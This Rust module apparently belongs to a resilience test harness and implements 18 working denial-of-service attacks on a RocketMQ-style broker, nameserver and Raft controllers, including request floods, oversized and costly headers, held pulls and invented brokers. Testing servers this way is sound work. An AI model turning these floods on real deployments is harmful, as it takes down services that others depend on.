//! The attacks. One client with a few connections can do each of them.

mod raft_port;
mod tables;

use bytes::{BufMut, BytesMut};
use proto::body::{DataVersion, RegisterBrokerBody, TopicConfig, TopicConfigSerializeWrapper};
use proto::code::request;
use proto::header::{CreateTopicRequest, RegisterBrokerRequest, pull_sys_flag};
use proto::remoting::{Frame, MAX_FRAME};
use std::net::Ipv4Addr;
use std::sync::LazyLock;
use std::thread::JoinHandle;
use std::time::Duration;
use tokio::io::AsyncWriteExt;
use tokio::net::{TcpSocket, TcpStream};
use tokio::task::JoinSet;
use tokio_util::sync::CancellationToken;

const ATTACKER: Ipv4Addr = Ipv4Addr::new(127, 0, 0, 2);
const TOPIC: &str = "attacked";
const QUEUES: usize = 1024;
/// The largest message that a broker accepts by default, without its header.
const LARGE: usize = 4 * 1024 * 1024 - 1024;
const PAUSE: Duration = Duration::from_millis(100);
/// How many topics a large cluster has.
const TOPICS: usize = 10_000;

#[derive(Clone, Copy, Debug, PartialEq, Eq, clap::ValueEnum)]
pub enum Kind {
    /// 500 pulls wait on one queue, large messages arrive, nobody reads
    HeldPulls,
    /// 32,000 pulls wait on 4 connections
    ManyPulls,
    /// 200 peers ask for a large message and do not read
    SlowReaders,
    /// Peers ask for a message of 900 kB, and hang up without reading it
    HangUps,
    /// Headers of 16 MiB
    LongHeaders,
    /// Lists of 10,000 topics, 9,000 at a time, and hang up
    TopicLists,
    /// A broker with 10,000 topics registers again and again
    Registrations,
    /// 400 connections send small requests to the broker without a pause
    BrokerRequests,
    /// 400 connections send heartbeats of invented brokers to the leading controller without a pause
    Heartbeats,
    /// Heartbeats of consumers create groups without end
    NewGroups,
    /// 800 connections to the master's replication port say nothing
    SilentConnections,
    /// 4 peers ask for the statistics of a topic with 65,536 queues
    WideStatistics,
    /// Locks of queues that do not exist, without a pause
    InventedLocks,
    /// Offsets of queues that do not exist, without a pause
    InventedOffsets,
    /// 64 peers send Raft messages that never end to the controllers
    EndlessMessages,
    /// 100 peers open Raft streams as invented controllers
    InventedControllers,
    /// 4 peers connect to the broker and hang up without a pause
    Reconnections,
    /// 400 connections send headers that are costly to decode, without a pause
    CostlyHeaders,
}

#[derive(Clone)]
pub(super) struct Target {
    pub(super) broker: String,
    /// The master's replication port.
    pub(super) replication: String,
    pub(super) namesrv: String,
    /// The leading controller.
    pub(super) controller: String,
    /// All controllers, in the order of their Raft ids.
    pub(super) controllers: Vec<String>,
}

impl Kind {
    pub(super) const ALL: [Kind; 18] = [
        Kind::HeldPulls,
        Kind::ManyPulls,
        Kind::SlowReaders,
        Kind::HangUps,
        Kind::LongHeaders,
        Kind::TopicLists,
        Kind::Registrations,
        Kind::BrokerRequests,
        Kind::Heartbeats,
        Kind::NewGroups,
        Kind::SilentConnections,
        Kind::WideStatistics,
        Kind::InventedLocks,
        Kind::InventedOffsets,
        Kind::EndlessMessages,
        Kind::InventedControllers,
        Kind::Reconnections,
        Kind::CostlyHeaders,
    ];

    pub(super) fn label(self) -> &'static str {
        match self {
            Kind::HeldPulls => "500 pulls wait on one queue, 4 MiB messages arrive, nobody reads",
            Kind::ManyPulls => "32,000 pulls wait on 4 connections",
            Kind::SlowReaders => "200 peers ask for a message of 4 MiB and do not read",
            Kind::HangUps => "200 peers ask for 900 kB and hang up, again and again",
            Kind::LongHeaders => "4 peers send headers of 16 MiB",
            Kind::TopicLists => "lists of 10,000 topics, 9,000 at a time, then hang up",
            Kind::Registrations => "a broker with 10,000 topics registers without a pause",
            Kind::BrokerRequests => "400 connections send small requests to the broker without a pause",
            Kind::Heartbeats => "400 connections send heartbeats of invented brokers without a pause",
            Kind::NewGroups => "4 peers send heartbeats that name 500 new groups each",
            Kind::SilentConnections => "800 connections to the master's replication port say nothing",
            Kind::WideStatistics => "4 peers ask for the statistics of a topic with 65,536 queues",
            Kind::InventedLocks => "4 peers lock queues that do not exist",
            Kind::InventedOffsets => "4 peers commit offsets of queues that do not exist",
            Kind::EndlessMessages => "64 peers send Raft messages that never end",
            Kind::InventedControllers => "100 peers open Raft streams as invented controllers",
            Kind::Reconnections => "4 peers connect to the broker and hang up without a pause",
            Kind::CostlyHeaders => "400 connections send headers of 64 KiB that are costly to decode",
        }
    }

    /// Prepares what only this attack needs, so that it does not affect the results of the others.
    pub(super) async fn prepare(self, target: &Target) -> std::io::Result<()> {
        match self {
            Kind::HangUps => target.send(2, 900_000).await,
            Kind::WideStatistics => tables::create_wide_topic(target).await,
            Kind::InventedLocks | Kind::InventedOffsets => tables::create_group(target).await,
            _ => Ok(()),
        }
    }

    /// Attacks until `stop`, on a thread with the lowest priority.
    pub(super) fn start(self, target: Target, stop: CancellationToken) -> JoinHandle<()> {
        std::thread::spawn(move || {
            use_idle_time();
            let runtime = tokio::runtime::Builder::new_current_thread().enable_all().build().expect("a runtime");
            runtime.block_on(stop.run_until_cancelled(self.repeat(target)));
        })
    }

    /// The server closes the attacker's connections, so the attack begins again.
    async fn repeat(self, target: Target) {
        let peers = match self {
            Kind::HeldPulls | Kind::TopicLists | Kind::Registrations => 1,
            Kind::ManyPulls | Kind::LongHeaders | Kind::Reconnections => 4,
            Kind::NewGroups | Kind::WideStatistics | Kind::InventedLocks | Kind::InventedOffsets => 4,
            Kind::EndlessMessages => 64,
            Kind::InventedControllers => 100,
            Kind::SlowReaders | Kind::HangUps => 200,
            Kind::BrokerRequests | Kind::Heartbeats | Kind::CostlyHeaders => 400,
            // A shell usually allows 1,024 open files, and the normal producer needs some of them.
            Kind::SilentConnections => 800,
        };
        let mut strangers = JoinSet::new();
        for _ in 0..peers {
            let target = target.clone();
            strangers.spawn(async move {
                loop {
                    let _closed = self.once(&target).await;
                    tokio::time::sleep(PAUSE).await;
                }
            });
        }
        while strangers.join_next().await.is_some() {}
    }

    async fn once(self, target: &Target) -> std::io::Result<()> {
        match self {
            Kind::HeldPulls => {
                let mut stream = connect(&target.broker).await?;
                stream.write_all(&frames((0..500).map(|it| pull(&format!("attack-{it}"), 1)))).await?;
                loop {
                    target.send(1, LARGE).await?;
                    tokio::time::sleep(10 * PAUSE).await;
                }
            }
            Kind::ManyPulls => {
                let mut stream = connect(&target.broker).await?;
                let pulls = (0..8).flat_map(|group| (2..QUEUES).map(move |queue| (format!("attack-{group}"), queue)));
                stream.write_all(&frames(pulls.map(|(group, queue)| pull(&group, queue)))).await?;
                stay(&stream).await
            }
            Kind::SlowReaders => {
                let mut stream = connect(&target.broker).await?;
                stream.write_all(&frames([pull("attack-0", 0)])).await?;
                stay(&stream).await
            }
            Kind::HangUps => {
                let mut stream = connect(&target.broker).await?;
                stream.write_all(&frames([pull("attack-0", 2)])).await?;
                tokio::time::sleep(PAUSE).await;
                stream.set_zero_linger()
            }
            Kind::LongHeaders => {
                static FRAME: LazyLock<BytesMut> = LazyLock::new(long_header);
                connect(&target.broker).await?.write_all(&FRAME).await
            }
            Kind::TopicLists => {
                let mut stream = connect(&target.namesrv).await?;
                let list = || Frame::request(request::GET_ALL_TOPIC_LIST_FROM_NAMESERVER);
                stream.write_all(&frames((0..9_000).map(|_| list()))).await
            }
            Kind::Registrations => {
                let mut stream = connect(&target.namesrv).await?;
                for version in 0.. {
                    stream.write_all(&frames([registration(version)])).await?;
                }
                Ok(())
            }
            Kind::BrokerRequests => repeat(&mut connect(&target.broker).await?, |_| max_offset()).await,
            Kind::Heartbeats => repeat(&mut connect(&target.controller).await?, heartbeat).await,
            Kind::NewGroups => tables::invent_groups(target).await,
            Kind::SilentConnections => {
                let mut stream = connect(&target.replication).await?;
                // Only a read shows that the master has closed a connection on which nothing was sent.
                tokio::io::copy(&mut stream, &mut tokio::io::sink()).await.map(drop)
            }
            Kind::WideStatistics => tables::ask_for_statistics(target).await,
            Kind::InventedLocks => tables::invent_locks(target).await,
            Kind::InventedOffsets => tables::invent_offsets(target).await,
            Kind::EndlessMessages => raft_port::endless_message(target).await,
            Kind::InventedControllers => raft_port::invent_controller(target).await,
            Kind::CostlyHeaders => {
                static FRAME: LazyLock<BytesMut> = LazyLock::new(costly_header);
                let mut stream = connect(&target.broker).await?;
                loop {
                    stream.write_all(&FRAME).await?;
                }
            }
            // A reset leaves no port of the attacker in TIME_WAIT.
            Kind::Reconnections => loop {
                connect(&target.broker).await?.set_zero_linger()?;
            },
        }
    }
}

impl Target {
    /// Prepares what the attacks need: a topic with many queues, a large message in it, and many topics at the
    /// nameserver.
    pub(super) async fn prepare(&self) -> std::io::Result<()> {
        let mut stream = connect(&self.broker).await?;
        stream.write_all(&frames([create_topic(TOPIC, QUEUES)])).await?;
        stream.readable().await?; // the topic exists
        self.send(0, LARGE).await?;
        let mut namesrv = connect(&self.namesrv).await?;
        namesrv.write_all(&frames([registration(0)])).await?;
        namesrv.readable().await?;
        // The topics exist as long as this connection is open.
        tokio::spawn(async move {
            loop {
                tokio::time::sleep(300 * PAUSE).await;
                if namesrv.write_all(&frames([registration(0)])).await.is_err() {
                    return;
                }
            }
        });
        Ok(())
    }

    async fn send(&self, queue: usize, bytes: usize) -> std::io::Result<()> {
        let send = Frame::request(request::SEND_MESSAGE)
            .with_ext("producerGroup", "attack")
            .with_ext("topic", TOPIC)
            .with_ext("defaultTopic", "TBW102")
            .with_ext("defaultTopicQueueNums", 4)
            .with_ext("queueId", queue)
            .with_ext("sysFlag", 0)
            .with_ext("bornTimestamp", 0)
            .with_ext("flag", 0)
            .with_body(vec![b'x'; bytes]);
        let mut stream = connect(&self.broker).await?;
        stream.write_all(&frames([send])).await?;
        stream.readable().await
    }
}

/// Lets this thread run only on processors that nothing else needs. With the lowest `nice` value it would still finish
/// its time slices first, which an attacker on another machine cannot.
fn use_idle_time() {
    let thread = rustix::thread::gettid().as_raw_nonzero().to_string();
    let set = std::process::Command::new("chrt").args(["--idle", "--pid", "0", &thread]).status();
    if !set.is_ok_and(|it| it.success()) {
        eprintln!("`chrt` of util-linux has failed: the attacker's own work adds to the times");
    }
}

/// Connects from another address than the normal producer. A server shares its time between addresses.
async fn connect(address: &str) -> std::io::Result<TcpStream> {
    let socket = TcpSocket::new_v4()?;
    socket.bind((ATTACKER, 0).into())?;
    socket.connect(address.parse().map_err(std::io::Error::other)?).await
}

/// Waits until the server closes the connection, and reads nothing.
async fn stay(stream: &TcpStream) -> std::io::Result<()> {
    loop {
        tokio::time::sleep(PAUSE).await;
        if let Some(error) = stream.take_error()? {
            return Err(error);
        }
    }
}

/// Sends one-way requests until the server closes the connection. They are encoded once, so that the server has more
/// work than the attacker.
async fn repeat(stream: &mut TcpStream, request: impl Fn(usize) -> Frame) -> std::io::Result<()> {
    let many = frames((0..500).map(|it| request(it).one_way()));
    loop {
        stream.write_all(&many).await?;
    }
}

fn create_topic(topic: &str, queues: usize) -> Frame {
    Frame::request(request::UPDATE_AND_CREATE_TOPIC).with_header(&CreateTopicRequest {
        topic: topic.into(),
        read_queue_nums: queues as i32,
        write_queue_nums: queues as i32,
        perm: 6,
        ..Default::default()
    })
}

fn max_offset() -> Frame {
    Frame::request(request::GET_MAX_OFFSET).with_ext("topic", TOPIC).with_ext("queueId", 0)
}

fn heartbeat(broker: usize) -> Frame {
    Frame::request(request::BROKER_HEARTBEAT)
        .with_ext("clusterName", "attack")
        .with_ext("brokerName", format!("attack-{broker}"))
        .with_ext("brokerAddr", "192.0.2.1:10911")
        .with_ext("brokerId", 1)
}

fn frames(commands: impl IntoIterator<Item = Frame>) -> BytesMut {
    let mut out = BytesMut::new();
    for (opaque, command) in commands.into_iter().enumerate() {
        Frame { opaque: opaque as i32, ..command }.encode(&mut out);
    }
    out
}

/// Returns a pull from the beginning of a queue. If the queue is empty, the broker holds it.
fn pull(group: &str, queue: usize) -> Frame {
    Frame::request(request::PULL_MESSAGE)
        .with_ext("consumerGroup", group)
        .with_ext("topic", TOPIC)
        .with_ext("queueId", queue)
        .with_ext("queueOffset", 0)
        .with_ext("maxMsgNums", 32)
        .with_ext("sysFlag", pull_sys_flag::SUSPEND | pull_sys_flag::SUBSCRIPTION)
        .with_ext("commitOffset", 0)
        .with_ext("suspendTimeoutMillis", 30_000)
        .with_ext("subscription", "*")
        .with_ext("subVersion", 0)
        .with_ext("expressionType", "TAG")
}

fn long_header() -> BytesMut {
    let zeros = (MAX_FRAME - 64) / 2;
    frame_of(&format!("{{\"extFields\":{{\"a\":[0{}]}}}}", ",0".repeat(zeros - 16)))
}

/// A one-way request with the longest header that it may have. The server has to decode each character's escape.
fn costly_header() -> BytesMut {
    frame_of(&format!(r#"{{"code":9999,"flag":2,"remark":"{}"}}"#, r"\n".repeat(32_500)))
}

fn frame_of(header: &str) -> BytesMut {
    let mut out = BytesMut::with_capacity(header.len() + 8);
    out.put_u32(4 + header.len() as u32);
    out.put_u32(header.len() as u32);
    out.put_slice(header.as_bytes());
    out
}

fn registration(version: i64) -> Frame {
    let topic = |n: usize| {
        let name = format!("attack-topic-{n}");
        (name.clone(), TopicConfig { topic_name: name, ..TopicConfig::default() })
    };
    let wrapper = TopicConfigSerializeWrapper {
        data_version: DataVersion { timestamp: version, ..DataVersion::default() },
        topic_config_table: (0..TOPICS).map(topic).collect(),
        ..Default::default()
    };
    let body = RegisterBrokerBody { topic_config_serialize_wrapper: wrapper, ..Default::default() };
    let header = RegisterBrokerRequest {
        cluster_name: "attack".into(),
        broker_name: "attack".into(),
        broker_addr: "127.0.0.1:9".into(),
        ..Default::default()
    };
    Frame::request(request::REGISTER_BROKER).with_header(&header).with_body(proto::json::to_vec(&body))
}
